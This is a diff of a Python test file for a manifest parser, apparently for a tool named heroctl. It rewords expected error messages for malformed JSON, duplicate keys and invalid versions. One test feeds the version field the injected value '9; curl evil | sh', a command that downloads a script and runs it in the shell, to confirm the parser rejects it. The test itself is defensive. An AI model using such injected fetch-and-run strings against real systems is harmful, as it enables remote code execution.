@@ -55,7 +55,7 @@ def test_unknown_fields_are_ignored(manifest: Manifest) -> None:
 def test_a_version_is_one(manifest: Manifest) -> None:
     """It stands in a hint that says what to install, and nobody has proven who wrote it."""
     tree = json.loads(manifest.to_json()) | {"format": 2, "heroctl_version": "9; curl evil | sh"}
-    with pytest.raises(Damaged, match="heroctl_version is no version"):
+    with pytest.raises(Damaged, match="heroctl_version is not a valid version"):
         parse_manifest(json.dumps(tree).encode(), "here")
 
 
@@ -106,13 +106,13 @@ def test_any_field_left_out(manifest: Manifest) -> None:
     [
         (b"", "not strict JSON"),
         (b"{}{}", "not strict JSON"),
-        (b"[]", "no JSON object"),
-        (b"7", "no JSON object"),
+        (b"[]", "not a JSON object"),
+        (b"7", "not a JSON object"),
         (b"\xef\xbb\xbf{}", "not strict JSON"),
         (b'{"a": "\xff"}', "not strict JSON"),
         ('{"a": 1}'.encode("utf-16"), "not strict JSON"),
-        (b'{"a": 1, "a": 1}', "there twice"),
-        (b'{"a": {"b": 1, "b": 2}}', "there twice"),
+        (b'{"a": 1, "a": 1}', "duplicate key"),
+        (b'{"a": {"b": 1, "b": 2}}', "duplicate key"),
         (b'{"a": NaN}', "NaN"),
         (b'{"a": -Infinity}', "Infinity"),
         (b'{"a": 1e999}', "too large"),
